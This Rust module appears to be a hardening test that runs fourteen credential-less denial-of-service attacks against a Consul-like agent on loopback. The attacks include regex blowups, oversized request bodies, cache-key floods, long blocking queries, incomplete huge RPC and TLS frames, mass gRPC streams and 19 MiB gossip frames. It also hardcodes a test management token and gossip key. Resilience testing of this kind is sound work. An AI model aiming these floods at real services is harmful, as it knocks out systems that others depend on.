//! Clients without credentials that try to use up an agent's memory and CPU time.

pub mod wire;

use std::io::{self, Read as _, Write};
use std::net::{Ipv4Addr, SocketAddr, TcpStream, UdpSocket};
use std::time::Duration;

use serde_json::json;

use crate::{Agent, LoopbackAddress, dns, eventually};
use wire::{PEERING, Tls};

/// Management token of agents that start with [`HARDENED`].
pub const ROOT: &str = "5ec2e700-0000-4000-8000-000000000001";

/// Settings that deny everything without a token or the gossip key, and open all ports.
pub const HARDENED: &str = r#"-hcl=acl { enabled = true default_policy = "deny"
    tokens { initial_management = "5ec2e700-0000-4000-8000-000000000001" agent = "5ec2e700-0000-4000-8000-000000000001" } }
    encrypt = "pUqJrVyVRj5jsiYEkM/tFQYfWyJIv4s3XkvDwy7Cu5s=" ports { grpc = 8502 }"#;

/// Time for which an attacker waits for one read or write.
const IO_TIMEOUT: Duration = Duration::from_millis(200);

/// Agent under attack.
pub struct Target {
    /// Address of the agent.
    pub address: LoopbackAddress,
    /// TLS client for its port 8503.
    pub tls: Tls,
}

impl Target {
    /// Waits until a server has a certificate for port 8503.
    ///
    /// # Panics
    /// Panics when it has none in time.
    #[must_use]
    pub fn of(server: &Agent) -> Self {
        let tls = eventually("the roots of the mesh", Duration::from_secs(60), || {
            let roots =
                server.request("GET", &format!("/v1/connect/ca/roots?stale&token={ROOT}"), b"")?;
            Tls::trusting(&serde_json::from_str(&roots.text()).map_err(|_| roots.text())?)
        });
        Self { address: server.address(), tls }
    }
}

/// One connection of an attacker.
pub struct Attacker<'a> {
    /// Agent under attack.
    pub target: &'a Target,
    /// Source address.
    pub from: Ipv4Addr,
    /// Number of the connection.
    pub number: usize,
    /// Returns whether the attack is over.
    pub is_over: &'a (dyn Fn() -> bool + Sync),
}

/// Way to attack a port.
pub struct Attack {
    /// Port.
    pub port: u16,
    /// Description.
    pub name: &'static str,
    /// Uses one connection until it is closed or the attack is over.
    pub run: fn(&Attacker<'_>) -> io::Result<()>,
}

/// The most expensive requests that are known for each port.
pub const ATTACKS: [Attack; 14] = [
    Attack { port: 8500, name: "regular expressions", run: filters },
    Attack { port: 8500, name: "bodies with many items", run: bodies },
    Attack { port: 8500, name: "new cache keys", run: cache_keys },
    Attack { port: 8500, name: "large blocking queries", run: blocking_queries },
    Attack { port: 8600, name: "queries over TCP", run: dns_queries },
    Attack { port: 8300, name: "empty registrations", run: registrations },
    Attack { port: 8300, name: "incomplete frames", run: rpc_frames },
    Attack { port: 8300, name: "blocking queries", run: rpc_queries },
    Attack { port: 8502, name: "streams", run: streams },
    Attack { port: 8503, name: "incomplete frames", run: peer_frames },
    Attack { port: 8503, name: "TLS handshakes", run: handshakes },
    Attack { port: 8301, name: "frames with a wrong key", run: sealed_frames },
    Attack { port: 8301, name: "unencrypted frames", run: plain_frames },
    Attack { port: 8301, name: "datagrams", run: datagrams },
];

impl Attacker<'_> {
    fn connect(&self, port: u16) -> io::Result<TcpStream> {
        let stream = wire::connect_from(self.from, self.target.address.port(port), IO_TIMEOUT * 5)?;
        stream.set_read_timeout(Some(IO_TIMEOUT))?;
        stream.set_write_timeout(Some(IO_TIMEOUT))?;
        Ok(stream)
    }

    /// Repeats an operation while it times out.
    fn retry<T>(&self, mut operation: impl FnMut() -> io::Result<T>) -> io::Result<T> {
        loop {
            match operation() {
                _ if (self.is_over)() => return Err(io::ErrorKind::TimedOut.into()),
                Err(error) if error.kind() == io::ErrorKind::WouldBlock => {}
                result => return result,
            }
        }
    }

    fn send(&self, stream: &mut impl Write, mut bytes: &[u8]) -> io::Result<()> {
        while !bytes.is_empty() {
            bytes = &bytes[self.retry(|| stream.write(bytes))?..];
        }
        self.retry(|| stream.flush())
    }

    /// Keeps a connection open, and discards what arrives.
    fn hold(&self, mut stream: &TcpStream) -> io::Result<()> {
        let mut discarded = vec![0; 65_536];
        while self.retry(|| stream.read(&mut discarded))? > 0 {}
        Ok(())
    }

    fn http(&self, method: &str, path: &str, body: &str) -> io::Result<()> {
        let mut stream = self.connect(8500)?;
        let length = body.len();
        let head = format!(
            "{method} {path} HTTP/1.1\r\nHost: a\r\nConnection: close\r\nContent-Length: {length}\r\n\r\n"
        );
        self.send(&mut stream, head.as_bytes())?;
        self.send(&mut stream, body.as_bytes())?;
        self.hold(&stream)
    }

    fn rpc(&self) -> io::Result<TcpStream> {
        let mut stream = self.connect(8300)?;
        self.send(&mut stream, &wire::greeting(wire::REQUESTS))?;
        Ok(stream)
    }

    /// Sends all but the end of a call of nearly the maximum size.
    fn send_incomplete_frame(&self, stream: &mut impl Write) -> io::Result<()> {
        static CALL: std::sync::LazyLock<Vec<u8>> =
            std::sync::LazyLock::new(|| wire::call(1, &vec![0; 31 << 20]));
        self.send(stream, &CALL[..CALL.len() - 1])
    }
}

/// Returns the path of a request whose regular expression ignores the case of all characters, many
/// times.
#[must_use]
pub fn filter_path(classes: usize) -> String {
    format!("/v1/catalog/nodes?filter=Node+matches+%60(%3Fi){}%60", "%5Cp%7BAny%7D".repeat(classes))
}

/// Returns an RPC request with empty registrations.
#[must_use]
pub fn empty_registrations(token: &str, count: usize) -> Vec<u8> {
    let mut payload = wire::request(token, &json!({"Write": {"RegisterAll": []}}));
    // The empty list is the last byte.
    payload.pop();
    [&payload[..], &[0xdd], &(count as u32).to_be_bytes(), &vec![0x80; count]].concat()
}

/// Returns an RPC request that waits for ten minutes.
#[must_use]
pub fn blocking_query(token: &str, node: &str) -> Vec<u8> {
    let options = json!({"min_index": u64::MAX, "wait_ms": 600_000, "form": "Json"});
    wire::request(token, &json!({"Read": [options, {"NodeServices": {"node": node}}]}))
}

/// Sends filters that are above the limits, and the most expensive ones within them.
fn filters(attacker: &Attacker<'_>) -> io::Result<()> {
    [15, 100].into_iter().try_for_each(|classes| attacker.http("GET", &filter_path(classes), ""))
}

fn bodies(attacker: &Attacker<'_>) -> io::Result<()> {
    let body =
        |checks| format!(r#"{{"Node":"a","Address":"a","Checks":[{}{{}}]}}"#, "{},".repeat(checks));
    [1000, 100_000]
        .into_iter()
        .try_for_each(|checks| attacker.http("PUT", "/v1/catalog/register", &body(checks)))
}

fn cache_keys(attacker: &Attacker<'_>) -> io::Result<()> {
    [3000, 60_000].into_iter().try_for_each(|length| {
        attacker.http(
            "GET",
            &format!("/v1/health/service/{}{}?cached", rand::random::<u64>(), "a".repeat(length)),
            "",
        )
    })
}

fn blocking_queries(attacker: &Attacker<'_>) -> io::Result<()> {
    let pairs: String = (0..990).map(|number| format!("&tag={number}{}", "a".repeat(55))).collect();
    attacker.http(
        "GET",
        &format!("/v1/health/service/{}?index=999999999{pairs}", attacker.number),
        "",
    )
}

fn dns_queries(attacker: &Attacker<'_>) -> io::Result<()> {
    let mut stream = attacker.connect(8600)?;
    loop {
        let mut packet =
            dns::Question::parse(&format!("a{}.service.consul SRV", rand::random::<u64>()))
                .packet(7);
        packet.resize(65_535, 0);
        attacker.send(&mut stream, &[&[0xff, 0xff], &packet[..]].concat())?;
    }
}

fn registrations(attacker: &Attacker<'_>) -> io::Result<()> {
    let mut stream = attacker.rpc()?;
    let payloads = [empty_registrations("", 2000), empty_registrations("", 120_000)];
    (1..u64::MAX).try_for_each(|call| {
        attacker.send(&mut stream, &wire::call(call, &payloads[call as usize % 2]))
    })
}

fn rpc_frames(attacker: &Attacker<'_>) -> io::Result<()> {
    let mut stream = attacker.rpc()?;
    attacker.send_incomplete_frame(&mut stream)?;
    attacker.hold(&stream)
}

fn rpc_queries(attacker: &Attacker<'_>) -> io::Result<()> {
    let mut stream = attacker.rpc()?;
    let query =
        |call| wire::call(call, &blocking_query("", &format!("{}-{call}", attacker.number)));
    (1..=16_384).try_for_each(|call| attacker.send(&mut stream, &query(call)))?;
    attacker.hold(&stream)
}

fn streams(attacker: &Attacker<'_>) -> io::Result<()> {
    let mut stream = attacker.connect(8502)?;
    attacker.send(&mut stream, &wire::grpc_streams(20_000))?;
    attacker.hold(&stream)
}

fn peer_frames(attacker: &Attacker<'_>) -> io::Result<()> {
    let mut stream = attacker.target.tls.wrap(attacker.connect(8503)?, &[PEERING], None);
    attacker.send_incomplete_frame(&mut stream)?;
    attacker.hold(&stream.sock)
}

fn handshakes(attacker: &Attacker<'_>) -> io::Result<()> {
    let mut stream = attacker.target.tls.wrap(attacker.connect(8503)?, &[PEERING], None);
    attacker.send(&mut stream, &[0])
}

/// Sends a gossip frame with 19 MiB after its header.
fn gossip_frame(attacker: &Attacker<'_>, header: &[u8]) -> io::Result<()> {
    let mut stream = attacker.connect(8301)?;
    attacker.send(&mut stream, &[header, &(19_u32 << 20).to_be_bytes()].concat())?;
    let chunk = vec![1; 65_536];
    (0..19 * 16).try_for_each(|_| attacker.send(&mut stream, &chunk))?;
    attacker.hold(&stream)
}

fn sealed_frames(attacker: &Attacker<'_>) -> io::Result<()> {
    gossip_frame(attacker, &[10])
}

/// Sends a ping whose content is a list of numbers.
fn plain_frames(attacker: &Attacker<'_>) -> io::Result<()> {
    gossip_frame(attacker, &[0, 0xdd])
}

fn datagrams(attacker: &Attacker<'_>) -> io::Result<()> {
    let (socket, datagram) =
        (UdpSocket::bind(SocketAddr::from((attacker.from, 0)))?, vec![1; 60_000]);
    (0..10).try_for_each(|_| {
        socket.send_to(&datagram, attacker.target.address.port(8301)).map(drop)
    })?;
    // Lost probes are a matter of bandwidth, which no agent can limit.
    std::thread::sleep(IO_TIMEOUT);
    Ok(())
}
